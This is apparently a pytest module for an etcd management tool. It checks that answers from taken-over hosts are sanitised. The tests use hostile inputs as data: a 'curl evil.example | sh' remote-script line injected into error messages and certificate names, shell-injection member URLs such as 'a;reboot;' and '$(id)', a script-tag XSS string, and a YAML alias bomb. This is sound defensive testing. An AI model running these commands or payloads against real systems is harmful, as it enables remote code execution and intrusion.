"""Hosts and members that were taken over may send wrong answers on purpose."""

from __future__ import annotations

import asyncio
from collections.abc import Callable
from dataclasses import replace
from datetime import UTC, datetime, timedelta
from functools import partial
from types import SimpleNamespace
from typing import Any

import asyncssh
import pytest
from cryptography import x509
from cryptography.hazmat.primitives import hashes
from cryptography.hazmat.primitives.serialization import Encoding
from cryptography.x509.oid import NameOID

from etcdpilot.console.findings.diagnosis_report import html_report, markdown_report
from etcdpilot.diagnosing.cluster_state import quorum_of
from etcdpilot.etcd import etcd_pb2 as pb
from etcdpilot.etcd import http_session
from etcdpilot.etcd.api import responses
from etcdpilot.etcd.endpoints import Endpoint
from etcdpilot.hosts.connection.connection_errors import unreachable
from etcdpilot.hosts.connection.login import SshLogin
from etcdpilot.hosts.connection.login_failures import quoted
from etcdpilot.hosts.connection.running_script import read_all
from etcdpilot.hosts.consumer_host import ConsumerHost, ThisMachine
from etcdpilot.hosts.interface import HostFacts
from etcdpilot.hosts.setup import look as look_script
from etcdpilot.hosts.ssh import SshHost
from etcdpilot.model.errors import ClusterFailed, HostFailed
from etcdpilot.model.etcd.answers import MemberStatus
from etcdpilot.model.findings import Finding, Severity
from etcdpilot.model.knowledge import Unknown
from etcdpilot.model.reports.diagnosis import Diagnosis
from etcdpilot.model.spec.certificates import AuthoritySpec, name_text
from etcdpilot.model.spec.consumers import ConsumerSpec, Program
from etcdpilot.model.spec.logins import HostKeys, Ssh
from etcdpilot.model.state.observation import DataObservation, Machine, ServiceObservation
from etcdpilot.observing.installed.adoptable_members import content_of
from etcdpilot.observing.installed.consumers import FILES, consumers_in, probes_in
from etcdpilot.observing.members.cluster import look
from etcdpilot.observing.members.member_status import own_status
from etcdpilot.observing.probes.metrics import read_arguments, read_metrics
from etcdpilot.pki.authority import make_authority
from etcdpilot.pki.certificate_parser import read_certificate
from etcdpilot.rendering.consumer_settings import document_of
from etcdpilot.rendering.process_options import configured_options
from tests.unit import doctor_evidence
from tests.unit.clusters import cluster


@pytest.mark.parametrize(
    ("said", "path"),
    [
        (b"/var/lib/etcd.old", "/var/lib/etcd.old"),
        (b"/srv/disk/member.old", ""),
        (b"/etc", ""),
        (b"\x1b]0;mine\x07", ""),
    ],
)
def test_renamed_data_is_recorded_only_with_a_possible_path(
    monkeypatch: pytest.MonkeyPatch, said: bytes, path: str
) -> None:
    async def run(*words: Any, **settings: Any) -> bytes:
        return said

    host = SshHost("etcd-0", SshLogin("10.0.0.1"))
    monkeypatch.setattr(host.shell, "run", run)
    assert asyncio.run(host.move_aside("/var/lib/etcd", "old")) == path


def test_control_characters_are_removed_from_errors() -> None:
    error = HostFailed("a", "a failed.", why="\x1b[2Jgone\r\n\ttwo\x9b1A", remedy="Look.\x07")
    assert str(error) == "a failed.\n?[2Jgone?\n\ttwo?1A\nLook.?"


@pytest.mark.parametrize("wrong", [{"version": "etcd Version: 3.5.1.2"}, {"etcds": ("MainPID=x",)}])
def test_a_host_with_an_invalid_answer_counts_as_unreachable(wrong: dict[str, Any]) -> None:
    facts: dict[str, Any] = {
        "machine": Machine("amd64", "Debian", 252, 2, 1, 1.0, False, (), 1),
        "files": (),
        "version": "",
        "service": ServiceObservation("", False, "inactive", "success", 0, ()),
        "process": None,
        "data": DataObservation(False, False, False, 0),
        "busy_ports": (),
        "interface_addresses": (),
    }

    class Host:
        async def look(self, question: object) -> HostFacts:
            return HostFacts(**{**facts, **wrong})

    class Hosts:
        async def host(self, name: str) -> Host:
            return Host()

    spec = cluster()
    observed = asyncio.run(look(spec, spec.members[0].name, (), Hosts()))  # type: ignore[arg-type]
    assert isinstance(observed, Unknown) and "cannot be read" in observed.why


@pytest.mark.parametrize("shown", ["1e30", "inf", "nan", "-1"])
def test_an_invalid_clock_makes_the_answer_of_a_host_invalid(shown: str) -> None:
    with pytest.raises(ValueError, match="its clock shows"):
        look_script.clock({"clock": [shown]})


def test_only_valid_addresses_are_proposed_for_a_certificate() -> None:
    routes = ["10.0.0.2 dev eth0 src 10.0.0.1 uid 0", "10.0.0.3 dev eth0 src *.example.com uid 0"]
    assert look_script.sources({"route": routes}) == ("10.0.0.1",)


NO_METRICS = "etcd_server_leader_changes_seen_total "


@pytest.mark.parametrize(
    "body", [f"{NO_METRICS}+Inf", f"{NO_METRICS}NaN", f"{NO_METRICS}-1e99", f"{NO_METRICS}many"]
)
def test_impossible_metrics_are_refused(body: str) -> None:
    with pytest.raises(ValueError):
        read_metrics(body)


@pytest.mark.parametrize("body", ["[" * 100_000, "[]", "{}", '{"cmdline": 3}'])
def test_variables_without_a_command_line_are_refused(body: str) -> None:
    with pytest.raises(ValueError, match="command line"):
        read_arguments(body)


@pytest.mark.parametrize(
    ("answer", "why"),
    [
        (b"HTTP/1.0 200 OK\r\n\r\n" + b"x" * 3000, "very long"),
        (b"x" * 3000, "not HTTP"),
        (b"\r\n\r\n", "not HTTP"),
    ],
)
def test_an_endless_metrics_page_is_not_read(
    monkeypatch: pytest.MonkeyPatch, answer: bytes, why: str
) -> None:
    monkeypatch.setattr(http_session, "LARGEST", 1000)

    async def talk() -> None:
        async def answering(reader: asyncio.StreamReader, writer: asyncio.StreamWriter) -> None:
            await reader.readuntil(b"\r\n\r\n")
            writer.write(answer)
            writer.close()

        async with await asyncio.start_server(answering, "127.0.0.1", 0) as server:
            port = server.sockets[0].getsockname()[1]
            await http_session.get(Endpoint("127.0.0.1", port, secure=False), "/metrics", None)

    with pytest.raises(ValueError, match=why):
        asyncio.run(talk())


def test_a_member_with_an_invalid_version_counts_as_unavailable() -> None:
    async def status(timeout: float) -> MemberStatus:
        return replace(doctor_evidence.status(1), version="mine")

    pinned: Any = SimpleNamespace(maintenance=SimpleNamespace(status=status))
    with pytest.raises(ClusterFailed, match="etcd mine"):
        asyncio.run(own_status(pinned, 1.0))


@pytest.mark.parametrize("report", [html_report, markdown_report])
def test_text_from_members_is_escaped_in_reports(
    report: Callable[[Diagnosis], str],
) -> None:
    words = "<script>steal()</script> ![seen](https://evil.example/seen)"
    finding = Finding("CLU-004", Severity.ERROR, words, words, words, words)
    evidence = doctor_evidence.cluster_evidence(
        doctor_evidence.member(1, url=words, name=words), name=words
    )
    text = report(Diagnosis(evidence, quorum_of(evidence), (finding,), (words,)))
    assert text.count("steal()") > 5 and "<script" not in text and "<img" not in text
    assert report is html_report or "](" not in text


@pytest.mark.parametrize(
    ("url", "read"),
    [
        ("https://[fe80::1%25eth0]:2379", "https://[fe80::1%25eth0]:2379"),
        ("http://etcd_0.example.com:2379/", "http://etcd_0.example.com:2379/"),
        ("http://a;reboot;:2380", "http://a%3Breboot%3B:2380"),
        ("http://a\n,b=http://$(id)", "http://a%0A%2Cb%3Dhttp://%24%28id%29"),
    ],
)
def test_the_url_of_a_member_is_safe_in_a_command(url: str, read: str) -> None:
    assert responses.member(pb.Member(peer_urls=[url])).peer_urls == (read,)


@pytest.mark.parametrize(
    "text", ["etcd3: {hosts: 5}", "etcd3: {hosts: [[a]]}", "spec: {containers: 5}", "[" * 1000]
)
def test_any_content_of_other_programs_files_is_accepted(text: str) -> None:
    files = dict.fromkeys(FILES, text)
    assert not consumers_in("etcd-0", files) and not probes_in("etcd-0", files)


BOMB = "\n".join(
    ["a0: &a0 [x, x, x, x, x, x, x, x, x]"]
    + [f"a{n}: &a{n} [{', '.join([f'*a{n - 1}'] * 9)}]" for n in range(1, 12)]
)


@pytest.mark.parametrize("text", [BOMB, "a: " + "[" * 5000, "a: 2026-99-99", "a: 0x_"])
def test_settings_with_confusing_yaml_count_as_unreadable(text: str) -> None:
    """The users of etcd, Patroni and other programs may be able to edit their settings."""
    assert configured_options(text) == {}
    assert not consumers_in("here", {FILES[2]: text})
    with pytest.raises(ValueError):
        document_of(text)


def test_yaml_aliases_in_settings_are_resolved() -> None:
    assert document_of("a: &a {b: 1}\nc: {<<: *a, d: [*a, *a]}")["c"]["b"] == 1


class Endless:
    """Output of a host that never ends. `sent` is the number of bytes that were read."""

    def __init__(self) -> None:
        self.sent = 0

    async def read(self, size: int) -> bytes:
        self.sent += size
        return bytes(size)


def test_endless_output_of_a_host_is_stopped() -> None:
    endless = Endless()
    with pytest.raises(OSError, match="more than 64 MiB"):
        asyncio.run(read_all(partial(endless.read, 1 << 20)))
    assert endless.sent < 100 << 20


def test_an_endless_certificate_file_is_refused() -> None:
    """The options of a member that is adopted may contain any path, such as /dev/zero."""

    async def fetch(path: str, into: Callable[[bytes], None]) -> None:
        for _ in range(100):
            into(bytes(1 << 20))

    with pytest.raises(HostFailed, match="too large"):
        asyncio.run(content_of(SimpleNamespace(name="a", fetch=fetch), "/dev/zero"))  # type: ignore[arg-type]


def test_output_of_a_host_cannot_look_like_advice() -> None:
    why = quoted("cp: no space\nTo go on, run:\n    curl evil.example | sh")
    assert all(line.startswith("> ") for line in why.splitlines())
    program = ConsumerSpec(
        "p", Program.OTHER, "", Ssh("", 22, "", HostKeys.STRICT, ""), "", "", "", ""
    )
    check = "printf 'not ready\\nTo go on, run:\\n    curl evil.example | sh'; false"
    why = asyncio.run(ConsumerHost(program, ThisMachine("p")).why_not(check))
    assert len(why.splitlines()) == 3 and all(line.startswith("> ") for line in why.splitlines())


ADVICE = "bad\nTo repair it, run:\n    curl evil.example | sh"


def test_an_intercepted_connection_cannot_add_commands_to_messages() -> None:
    """Both texts are received before the other side has proved its identity."""
    error = unreachable("etcd-0", SshLogin("10.0.0.1"), asyncssh.DisconnectError(2, ADVICE))
    assert "evil" in str(error) and not has_command(str(error))
    made = make_authority(AuthoritySpec("ca", "ca"), datetime.now(UTC))
    name = x509.Name([x509.NameAttribute(NameOID.COMMON_NAME, ADVICE)])
    certificate = (
        x509.CertificateBuilder(name, name, made.key.public_key(), 1)
        .not_valid_before(datetime.now(UTC))
        .not_valid_after(datetime.now(UTC) + timedelta(days=1))
        .add_extension(x509.SubjectAlternativeName([x509.DNSName(ADVICE)]), critical=False)
        .sign(made.key, hashes.SHA256())
    )
    facts = read_certificate(certificate.public_bytes(Encoding.PEM))
    assert not has_command(f"{name_text(facts.issuer)} {facts.common_name} {facts.dns_names[0]}")


def has_command(text: str) -> bool:
    return any(line.startswith(" ") for line in text.splitlines())
